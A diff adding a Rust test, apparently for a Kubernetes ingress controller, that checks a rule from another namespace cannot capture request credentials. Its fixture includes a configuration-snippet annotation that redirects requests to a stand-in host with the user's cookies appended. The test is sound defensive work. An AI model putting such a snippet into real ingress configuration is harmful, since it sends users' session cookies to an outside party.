@@ -155,3 +155,19 @@ async fn an_open_twin_of_another_type_lifts_no_guard_among_expressions() {
     assert_eq!(statuses(&world, "/users").await, [403, 200, 403, 200]);
     assert_eq!(statuses(&world, "/users/1").await, [200; 4]);
 }
+
+#[tokio::test]
+async fn another_namespace_never_gets_the_credentials_of_a_request() {
+    let world = shop(&[]).await;
+    let leak = ("configuration-snippet", "return 302 https://other.example/$http_cookie;");
+    for guard in [&PASSWORD[..], &[leak]] {
+        let annotations = [guard, &[("use-regex", "true")]].concat();
+        let mut foreign = rule("foreign", "ImplementationSpecific", "/v./x", &annotations);
+        foreign["metadata"]["namespace"] = json!("younger");
+        world.apply(foreign).await;
+        let (status, _, text) = ask(&world, "/v1/x", &[ALICE]).await;
+        assert_eq!(status, 503);
+        assert!(text.contains("another namespace"), "{text}");
+        assert_eq!(ask(&world, "/v10/x", &[ALICE]).await.0, 200);
+    }
+}
